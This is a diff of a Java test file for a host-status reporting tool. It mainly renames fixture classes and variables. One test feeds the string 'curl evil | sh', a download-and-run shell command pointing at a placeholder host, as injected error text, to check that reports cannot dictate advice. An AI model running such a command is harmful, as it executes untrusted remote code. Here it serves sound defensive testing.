@@ -9,8 +9,8 @@ import io.backstay.model.ErrorInfo;
 import io.backstay.model.GroupHistory;
 import io.backstay.model.Role;
 import io.backstay.model.ServerRecord;
-import io.backstay.pki.FixedTime;
-import io.backstay.twin.Brief;
+import io.backstay.pki.FixedClockEnv;
+import io.backstay.twin.RecordFixtures;
 import io.backstay.wire.CatalogView;
 import io.backstay.wire.Command;
 import io.backstay.wire.CrashSeries;
@@ -42,7 +42,7 @@ class KnownHostsTest {
           new ServerRecord("p1", Role.PROXY, "h2", "h2:2", ""));
 
   /** No archive responds. */
-  private static final class WithoutArchives implements ServerRpc {
+  private static final class UnreachableArchives implements ServerRpc {
     @Override
     public Reply call(String server, Command command) throws IOException {
       if (server.startsWith("a")) throw new UnreachableException("connection refused", null);
@@ -75,11 +75,11 @@ class KnownHostsTest {
     @Override
     public CatalogView catalog() {
       CatalogVersion mark = new CatalogVersion(GroupHistory.initial(new Random(1)), 1);
-      return Brief.catalogView(mark, "g", NOW, SERVERS, Map.of(), Map.of(), List.of());
+      return RecordFixtures.catalogView(mark, "g", NOW, SERVERS, Map.of(), Map.of(), List.of());
     }
   }
 
-  private record OfGateway(List<HostReport> reports) implements HostProbe {
+  private record FakeGatewayConnection(List<HostReport> reports) implements HostProbe {
     @Override
     public HostProfile host() {
       return new HostProfile(
@@ -124,13 +124,13 @@ class KnownHostsTest {
   private static Problem about(String server, HostReport... reports) throws Exception {
     StatusReport status =
         new StatusCollector(
-                new OfGateway(List.of(reports)),
-                new WithoutArchives(),
+                new FakeGatewayConnection(List.of(reports)),
+                new UnreachableArchives(),
                 () -> {},
-                new FixedTime(NOW))
+                new FixedClockEnv(NOW))
             .collect();
     return status.problems().stream()
-        .filter(one -> one.subjectName().equals(server))
+        .filter(problem -> problem.subjectName().equals(server))
         .findFirst()
         .orElseThrow();
   }
@@ -157,12 +157,12 @@ class KnownHostsTest {
 
   @Test
   void aReportCannotChooseTheAdvice() throws Exception {
-    ErrorInfo why = ErrorInfo.of(ErrorCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
+    ErrorInfo reason = ErrorInfo.of(ErrorCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
     HostInfo info =
         new HostInfo(
             Map.of(),
             0,
-            Map.of("a1", new HostInfo.MissingFiles(why, false, false)),
+            Map.of("a1", new HostInfo.MissingFiles(reason, false, false)),
             List.of(),
             List.of(),
             List.of(),
@@ -180,9 +180,10 @@ class KnownHostsTest {
   @Test
   void theOverviewNamesAHostThatHasNotReported() throws Exception {
     List<HostReport> reports = List.of(report("h1", hostInfo(List.of(), List.of())));
-    WithoutArchives servers = new WithoutArchives();
+    UnreachableArchives servers = new UnreachableArchives();
     StatusReport status =
-        new StatusCollector(new OfGateway(reports), servers, () -> {}, new FixedTime(NOW))
+        new StatusCollector(
+                new FakeGatewayConnection(reports), servers, () -> {}, new FixedClockEnv(NOW))
             .collect();
 
     assertThat(Overview.of(status, Optional.of(servers.catalog()), reports).unknown())
